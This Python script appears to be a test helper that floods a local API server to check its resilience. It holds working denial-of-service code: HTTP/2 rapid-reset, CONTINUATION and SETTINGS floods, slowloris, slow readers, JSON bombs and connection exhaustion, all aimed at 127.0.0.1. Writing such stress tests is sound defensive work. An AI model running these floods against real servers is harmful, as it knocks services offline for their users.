#!/usr/bin/env python3
"""A malicious client that runs one kind of flood against one server for a given time.

Usage: abuse.py KIND PORT PKI SECONDS

Prints a line at the first hit, which starts the clock, and the number of hits (JSON) at the end, so
that a test can distinguish an attack from an idle loop. HTTP/2 frames are built by hand because no
client library would send them.
"""
import json
import os
import select
import socket
import ssl
import struct
import sys
import threading
import time

PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
DATA, HEADERS, RST_STREAM, SETTINGS, PING, CONTINUATION = 0, 1, 3, 4, 6, 9
END_STREAM, END_HEADERS = 1, 4
START_S = 30  # timeout for the first hit
IDLE_CONNECTIONS = 9000  # unauthenticated connections held open
BODIES = 150  # bodies started before hits are counted
PEERS = 400  # peer connections held open
LIST = "/api/v1/namespaces/default/configmaps"


def frame(kind, flags, stream, payload=b""):
    return struct.pack(">I", len(payload))[1:] + bytes([kind, flags]) + struct.pack(
        ">I", stream) + payload


def request_block(path):
    """Returns the header block of a GET, without the dynamic table or Huffman coding."""
    name = path.encode()
    return b"\x82\x87\x04" + bytes([len(name)]) + name + b"\x01\x09127.0.0.1"


class Attack:
    def __init__(self, port, pki, seconds):
        self.port = port
        self.pki = pki
        self.seconds = seconds
        self.until = time.monotonic() + START_S
        self.lock = threading.Lock()
        self.hits = 0
        self.opened = 0
        self.held = []

    def is_active(self):
        return time.monotonic() < self.until

    def record_hit(self, count=1):
        with self.lock:
            if self.hits == 0:
                self.until = time.monotonic() + self.seconds
                print("first hit", flush=True)
            self.hits += count

    def record_connection(self, threshold):
        """Counts one more connection. Hits are recorded only once there are `threshold`."""
        with self.lock:
            self.opened += 1
            hits = 0 if self.opened < threshold else self.opened if self.opened == threshold else 1
        if hits:
            self.record_hit(hits)

    def tcp(self, source="127.0.0.1"):
        return socket.create_connection(("127.0.0.1", self.port), timeout=1,
                                        source_address=(source, 0))  # fmt: skip

    def tls(self, protocol="h2", user="mallory", source="127.0.0.1"):
        context = ssl.create_default_context(cafile=f"{self.pki}/ca.crt")
        context.set_alpn_protocols([protocol])
        if user:
            context.load_cert_chain(f"{self.pki}/{user}.crt", f"{self.pki}/{user}.key")
        return context.wrap_socket(self.tcp(source), server_hostname="127.0.0.1")

    def h2(self):
        sock = self.tls()
        sock.sendall(PREFACE + frame(SETTINGS, 0, 0))
        return sock

    def repeat(self, hit):
        """Calls hit() until the attack ends, even after the server closes a connection."""
        while self.is_active():
            try:
                hit()
            except OSError:
                time.sleep(0.01)

    def threads(self, count, hit):
        workers = [threading.Thread(target=self.repeat, args=(hit,)) for _ in range(count)]
        for thread in workers:
            thread.start()
        for thread in workers:
            thread.join()

    # One method per kind of attack.

    def json_bombs(self):
        bodies = [b'{"a":' * 200000, b"[" * 1000000, b'{"metadata":' + b'{"labels":' * 100000,
                  b'{"data":{"k":"' + b"\\u0000" * 300000]

        def hit():
            with self.tls("http/1.1") as sock:
                for body in bodies:
                    head = (f"POST {LIST} HTTP/1.1\r\nHost: 127.0.0.1\r\n"
                            "Content-Type: application/json\r\n"
                            f"Content-Length: {len(body)}\r\n\r\n")
                    sock.sendall(head.encode() + body)
                    response = sock.recv(4096)
                    assert b" 4" in response[:20], response[:100]
                    self.record_hit()

        self.threads(2, hit)

    def rapid_reset(self):
        block = request_block(LIST)

        def hit():
            with self.h2() as sock:
                stream = 1
                while self.is_active():
                    burst = b""
                    for _ in range(50):
                        burst += frame(HEADERS, END_STREAM | END_HEADERS, stream, block)
                        burst += frame(RST_STREAM, 0, stream, struct.pack(">I", 8))
                        stream += 2
                    sock.sendall(burst)
                    self.record_hit(50)

        self.threads(2, hit)

    def continuations(self):
        def hit():
            with self.h2() as sock:
                sock.sendall(frame(HEADERS, END_STREAM, 1, request_block(LIST)))
                while self.is_active():
                    sock.sendall(frame(CONTINUATION, 0, 1, b"\x00\x01x\x7f\x00" + b"y" * 127) * 20)
                    self.record_hit(20)

        self.threads(2, hit)

    def settings(self):
        burst = frame(SETTINGS, 0, 0, struct.pack(">HI", 4, 65535)) * 50 + frame(
            PING, 0, 0, b"abcdefgh") * 50

        def hit():
            with self.h2() as sock:
                while self.is_active():
                    sock.sendall(burst)
                    self.record_hit(100)

        self.threads(2, hit)

    def slow_readers(self):
        def hit():
            sock = self.h2()
            sock.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 4096)
            for stream in range(1, 41, 2):
                sock.sendall(frame(HEADERS, END_STREAM | END_HEADERS, stream, request_block(LIST)))
                self.record_hit()
            self.held.append(sock)
            time.sleep(0.2)

        self.threads(3, hit)

    def slow_loris(self):
        def drip():
            for sock in list(self.held):
                try:
                    sock.sendall(b"x")
                    self.record_hit()
                except OSError:
                    self.held.remove(sock)
            time.sleep(0.2)

        def connect():
            if len(self.held) < 150:
                sock = self.tls("http/1.1", "mallory" if len(self.held) % 2 else "")
                sock.sendall(b"GET / HTTP/1.1\r\nX-")
                self.held.append(sock)
            else:
                time.sleep(0.05)

        others = threading.Thread(target=self.repeat, args=(drip,))
        others.start()
        self.threads(1, connect)
        others.join()

    def watches(self):
        block = request_block(LIST + "?watch=1")

        def hit():
            with self.h2() as sock:
                sock.settimeout(0.1)
                for stream in range(1, 401, 2):
                    sock.sendall(frame(HEADERS, END_STREAM | END_HEADERS, stream, block))
                    self.record_hit()
                end = time.monotonic() + 0.5
                while self.is_active() and time.monotonic() < end:
                    try:
                        if not sock.recv(1 << 16):
                            return
                    except TimeoutError:
                        pass

        self.threads(2, hit)

    def connections(self):
        """Opens authenticated, anonymous and idle TCP connections in turn."""
        kinds = [lambda: self.tls("h2"), lambda: self.tls("h2", ""), self.tcp]

        def hit():
            sock = kinds[self.hits % len(kinds)]()
            self.record_hit()
            self.held.append(sock)
            if len(self.held) > 600:
                self.held.pop(0).close()

        self.threads(2, hit)

    def idle_unauthenticated(self):
        """Exceeds the limit on unauthenticated connections, from one address and from many. Some
        start a TLS handshake; none sends a request.
        """
        hello = client_hello()

        def connect():
            number = len(self.held)
            if number >= IDLE_CONNECTIONS:
                self.held.pop(0).close()
            sock = self.tcp(f"127.{number % 64}.0.1" if number % 2 else "127.0.0.1")
            if number % 16 == 0:
                sock.sendall(hello)
            self.held.append(sock)
            self.record_connection(IDLE_CONNECTIONS)

        self.threads(2, connect)

    def silent_peers(self):
        """Opens connections to the peer port that stall during or after the handshake. Accepted
        connections stay open, and each one that the server closes is replaced.
        """
        hello = client_hello()

        def hit():
            if self.opened % 16:
                sock = self.tcp()
                sock.sendall(hello)
            else:
                sock = self.tls("tutti-raft/1", "admin")
            self.held.append(sock)
            while len(self.held) > PEERS and self.is_active():
                self.held = [sock for sock in self.held if is_open(sock)]
            self.record_connection(PEERS)

        self.threads(1, hit)

    def unfinished_bodies(self):
        """Sends incomplete bodies, sized and chunked, to the only unauthenticated POST route."""
        heads = [b"Content-Length: 2000000\r\n\r\n",
                 b"Transfer-Encoding: chunked\r\n\r\n1e8480\r\n"]

        def hit():
            number = len(self.held)
            sock = self.tls("http/1.1", "", f"127.{number % 64}.0.1")
            self.held.append(sock)
            try:
                sock.sendall(b"POST /tutti/v1/join HTTP/1.1\r\nHost: a\r\n" + heads[number % 2])
                sock.sendall(b"x" * 1900000)
            finally:
                self.record_connection(BODIES)

        self.threads(4, hit)


def is_open(sock):
    poll = select.poll()
    poll.register(sock, select.POLLRDHUP)
    return not poll.poll(0)


def client_hello():
    """Returns a TLS ClientHello, for a handshake that is never completed."""
    incoming, outgoing = ssl.MemoryBIO(), ssl.MemoryBIO()
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
    try:
        context.wrap_bio(incoming, outgoing, server_hostname="localhost").do_handshake()
    except ssl.SSLWantReadError:
        pass
    return outgoing.read()


def main():
    kind, port, pki, seconds = sys.argv[1:5]
    os.nice(5)  # give the server scheduling priority
    attack = Attack(int(port), pki, float(seconds))
    getattr(attack, kind)()
    print(json.dumps({"hits": attack.hits}), flush=True)
    os._exit(0)


if __name__ == "__main__":
    main()
